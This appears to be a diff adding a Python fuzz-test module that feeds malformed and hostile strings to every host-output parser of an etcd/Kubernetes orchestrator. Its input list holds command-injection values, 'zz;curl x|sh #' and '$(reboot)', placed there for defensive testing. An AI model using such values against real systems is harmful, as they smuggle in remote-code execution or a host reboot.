@@ -1,0 +1,172 @@
+"""Every parser of host output, and hostile words to feed them."""
+
+from __future__ import annotations
+
+import builtins
+import contextlib
+import importlib
+import inspect
+import re
+import typing
+from collections.abc import Callable, Iterable, Mapping, Sequence
+from dataclasses import dataclass
+from functools import cache
+from pathlib import Path
+from types import ModuleType
+
+import orchestrator
+from orchestrator.core.checks import Method, check_all
+from orchestrator.core.hosts.static_pods import StaticPod
+from orchestrator.core.hosts.view import MasterView
+from orchestrator.core.inventory.inventory import Host
+from orchestrator.core.model.finding import Finding
+from orchestrator.core.model.outcome import Output
+from orchestrator.core.model.plan import MasterFacts
+from orchestrator.core.model.restored import Restored
+from orchestrator.distros import DISTROS
+from orchestrator.etcd.contents import Contents, ContentsReader
+from orchestrator.etcd.ids import ClusterIds
+from orchestrator.etcd.snapshot import SnapshotFacts
+from tests.support import builders
+from tests.support.facts_text import facts_text
+from tests.unit.distros.recordings import host, recorded
+
+PACKAGE = Path(orchestrator.__file__).parent
+
+
+ROOMS = ("core/hosts", "core/proof", "core/runs", "core/snapshots", "core/transfer", "core/cost", "distros")
+
+
+FILES = ("etcd/members.py", "etcd/ids.py", "etcd/kubernetes.py", "etcd/versions.py", "etcd/wal.py")
+
+
+OPERATORS = {"parse_location", "parse_destination", "parse_period", "parse_selector"}
+"""These parse what an operator types."""
+
+
+MASTER, HOST, PLAN, HONEST = recorded("master"), host(), builders.plan(), builders.masters(quorum=True)
+
+
+POISON = "zz;curl x|sh #"
+
+
+DEEP = "[" * 5000
+
+
+WORDS = (
+    *("", " ", "\n", "\t", "=", ":", "-", "/", "\\", "%n", "[]", "{}", "none", "null"),
+    *("0", "-1", "9" * 30, "\u00b2", "1e9", "'", '""', "$(reboot)", POISON, "\x1b[2J", "\x00", "\ufffd"),
+    *("act", "ended", "have", "fenced", "settled", "keys", "sees"),  # our own markers
+    *("a: 2001-13-45\n", DEEP, f"HTTP/1.1 200 OK\n\n{DEEP}"),
+    *("HTTP/1.1 200 OK\r\n\r\n", '{"header":{"revision":1},"hash":-1}', "Id=a\nLoadState=", "- a: {"),
+)
+
+
+@dataclass(frozen=True)
+class Parser:
+    """A function with the types of the parameters that a caller must give, and the facts that its module declares."""
+
+    function: Callable[..., object]
+    kinds: Mapping[str, object]
+    errors: tuple[type[Exception], ...]
+    facts: tuple[str, ...]
+
+    def call(self, text: str) -> None:
+        """Call it with what a host says: alone and, if its module reads facts, as the value of each."""
+        for said in (text, facts_text(dict.fromkeys(self.facts, text))):
+            with contextlib.suppress(*self.errors):
+                self.function(**{name: MAKERS[kind](said) for name, kind in self.kinds.items()})
+
+
+def one_in_three(text: str) -> dict[str, str]:
+    """The facts of a real host, of which every third is that text."""
+    names = [*MASTER, *declared_facts()]
+    return {name: text if (len(text) + at) % 3 == 0 else MASTER.get(name, "") for at, name in enumerate(names)}
+
+
+MAKERS: dict[object, Callable[[str], object]] = {
+    str: str,
+    bytes: lambda text: text.encode("utf-8", "replace"),
+    Iterable[bytes]: lambda text: [text.encode("utf-8", "replace")],
+    Contents: lambda _: ContentsReader().result(),
+    Output: lambda text: Output(0, text.encode("utf-8", "replace")),
+    Mapping[str, str]: one_in_three,
+    dict[str, str]: one_in_three,
+    Sequence[str]: lambda text: [text, text[::-1]],
+    frozenset[str]: lambda _: frozenset(("10.0.0.1", "fe80::1")),
+    float: lambda _: 0.0,
+    int: len,
+    Host: lambda _: HOST,
+    MasterView: lambda _: MasterView("master-1"),
+    Iterable[StaticPod]: lambda _: builders.PODS,
+    MasterFacts: lambda _: PLAN.facts[0],
+    Restored: lambda _: PLAN.restored,
+    ClusterIds: lambda _: ClusterIds("1", {}),
+    SnapshotFacts: lambda _: builders.snapshot_facts(),
+}
+
+
+def modules() -> dict[str, ModuleType]:
+    files = [file for room in ROOMS for file in sorted((PACKAGE / room).glob("*.py"))]
+    paths = [file.relative_to(PACKAGE).with_suffix("") for file in (*files, *map(PACKAGE.joinpath, FILES))]
+    names = [".".join(path.parts) for path in paths]
+    return {name: importlib.import_module(f"orchestrator.{name}") for name in names}
+
+
+@cache
+def declared_facts() -> tuple[str, ...]:
+    """The names of all facts, with `0` for what a script fills in."""
+    return tuple(sorted({name for module in modules().values() for name in facts_of(module)}))
+
+
+@cache
+def known_errors() -> dict[str, type[Exception]]:
+    """All errors by name: a parser may pass on one that its own module does not import."""
+    found = (it for module in (builtins, *modules().values()) for it in vars(module).items())
+    return {name: it for name, it in found if isinstance(it, type) and issubclass(it, Exception)}
+
+
+def facts_of(module: ModuleType) -> tuple[str, ...]:
+    declared: Mapping[str, str] = getattr(module, "FACTS", {})
+    names = {name for texts in declared.values() for name in texts.split()}
+    named = {name.replace("*", part, 1) for name in names for part in ("etcd", "api", "0")}
+    return tuple(sorted(name.replace("*", "0") for name in named))
+
+
+def parsers() -> dict[str, Parser]:
+    return {
+        f"{name}.{function.__name__}": described(function, module)
+        for name, module in modules().items()
+        for function in vars(module).values()
+        if inspect.isfunction(function) and function.__module__ == module.__name__
+        if function.__name__.startswith(("parse_", "read_")) and function.__name__ not in OPERATORS
+    }
+
+
+def described(function: Callable[..., object], module: ModuleType) -> Parser:
+    hints = typing.get_type_hints(function)
+    given_by_name = (inspect.Parameter.POSITIONAL_OR_KEYWORD, inspect.Parameter.KEYWORD_ONLY)
+    parameters = inspect.signature(function).parameters.values()
+    needed = [it.name for it in parameters if it.default is it.empty and it.kind in given_by_name]
+    of_all = [text for it in vars(module).values() if "like all parsers here" in (text := str(it.__doc__))]
+    told = set(re.findall(r"[Rr]aises\s+`*(\w+)", " ".join((str(module.__doc__), str(function.__doc__), *of_all))))
+    errors = tuple(known for name, known in known_errors().items() if name in told)
+    return Parser(function, {name: hints[name] for name in needed}, errors, facts_of(module))
+
+
+PARSERS = parsers()
+
+
+def seen(distro: str, facts: dict[str, str]) -> dict[str, MasterView]:
+    """What a master with these facts and two honest ones show, read by that distribution."""
+    reader = DISTROS[distro]
+    view = reader.read_host(HOST, facts, 0.0)
+    if reader.look_at_volume(HOST, view):
+        view = reader.read_volume(view, facts)
+    return HONEST | {"master-1": view}
+
+
+def checked(views: Mapping[str, MasterView]) -> list[Finding]:
+    ways = (Method("aided"), Method("manual"))
+    cluster, snapshot = PLAN.inventory, PLAN.snapshot
+    return [finding for way in ways for finding in check_all(cluster, snapshot, views, frozenset(), way)]
